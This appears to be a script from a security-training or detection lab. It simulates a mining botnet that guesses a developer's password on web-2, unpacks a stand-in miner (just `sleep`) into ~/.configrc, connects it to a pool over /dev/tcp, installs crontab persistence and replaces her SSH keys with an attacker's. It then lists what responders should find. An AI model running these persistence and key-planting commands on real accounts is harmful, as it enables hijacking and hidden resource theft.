# A bot guesses the password of a developer without sudo on web-2, and a second address unpacks a miner in her home and replaces her keys.
# This follows reports of mining botnets that live in ordinary accounts. The miner is only `sleep`.
FROM=203.0.113.31 LOADER=203.0.113.32 POOL=203.0.113.33 WORD=made-up-11 KIT=$LAB/kit/.configrc
joins $FROM $LOADER
holds $POOL 80
inert rsyncd
new_key dana dana@shop
new_key bot admin@vps
on web-2 "useradd -m -s /bin/bash dana; echo dana:$WORD | chpasswd; install -d -m700 -o dana /home/dana/.ssh
  install -m600 -o dana /dev/stdin /home/dana/.ssh/authorized_keys" <"$LAB/keys/dana.pub"
install -D "$LAB/outside/rsyncd" "$KIT/rsyncd"
install /dev/stdin "$KIT/upd" <<SCRIPT
#!/bin/bash
cd ~/.configrc
pgrep -x rsyncd >/dev/null && exit
nohup ./rsyncd 99999 3<>/dev/tcp/$POOL/80 </dev/null >/dev/null 2>&1 &
SCRIPT
tar czf "$LAB/kit.tgz" -C "$LAB/kit" .configrc
habit login web-2 dana "$LAPTOP" dana
desk ssh -n -b "$LAPTOP" dana@web-2 'ls /srv/shop' >/dev/null
settle true

entry web-2 $FROM $LOADER
reached web-2
password dana

step web-2 dana yes "(?is)(?=.*(fail|wrong|guess))(?=.*$FROM)" "$FROM tries three wrong passwords"
lasting web-2 "$FROM|$LOADER|$POOL|configrc|rsyncd"
for word in dana dana123 123456; do by_password $FROM $word dana web-2 -n true 2>/dev/null || true; done
step web-2 dana yes "$FROM" "logs in with the right one, and asks for the processors and the memory"
session web-2 '\bdana\b'
by_password $FROM $WORD dana web-2 -n 'uname -a; grep -c name /proc/cpuinfo; free -m; w' >/dev/null
close
sleep $((2 * PAUSE))
step web-2 dana yes "$LOADER" "$LOADER logs in with that password, without a terminal"
by_password $LOADER $WORD dana web-2 'cat >/var/tmp/kit.tgz; tar xzf /var/tmp/kit.tgz; rm /var/tmp/kit.tgz' <"$LAB/kit.tgz"
also web-2 dana yes 'configrc' "unpacks an archive into ~/.configrc"
step web-2 dana yes "$(started rsyncd $POOL)" "starts the miner, connected to $POOL"
by_password $LOADER $WORD dana web-2 -n ".configrc/upd
  printf '%s\n' '@reboot /home/dana/.configrc/upd' '5 */2 * * * /home/dana/.configrc/upd' | crontab -
  rm -rf .ssh; mkdir -m700 .ssh; echo '$(cat "$LAB/keys/bot.pub")' >.ssh/authorized_keys"
also web-2 dana yes crontab "has her crontab start it again"
also web-2 dana yes 'authorized_keys|admin@vps' "replaces her keys by the key admin@vps"
PATIENCE=20 soon outside sh -c "ss -Htn src $POOL | grep -q ."
sleep "$PAUSE"
alert web-2 "High processor load for a long time"

MINER=/home/dana/.configrc
their_addresses $FROM $LOADER $POOL
known_password $WORD dana web-2
planted_key bot dana web-2 /home/dana/.ssh/authorized_keys or file /home/dana/.ssh/authorized_keys
left web-2 file /home/dana/.ssh/
left web-2 file $MINER/
way web-2 process ./rsyncd
for schedule in @reboot '5 */2 * * *'; do
  their_crontab web-2 dana "$schedule $MINER/upd" or file $MINER/upd or file $MINER/rsyncd
done
# The miner keeps the intruder's login open, and with it these processes.
left web-2 process '/lib/systemd/systemd --user' dana
left web-2 process '(sd-pam)' dana
keeps "Dana's profile" has_file web-2 /home/dana/.profile
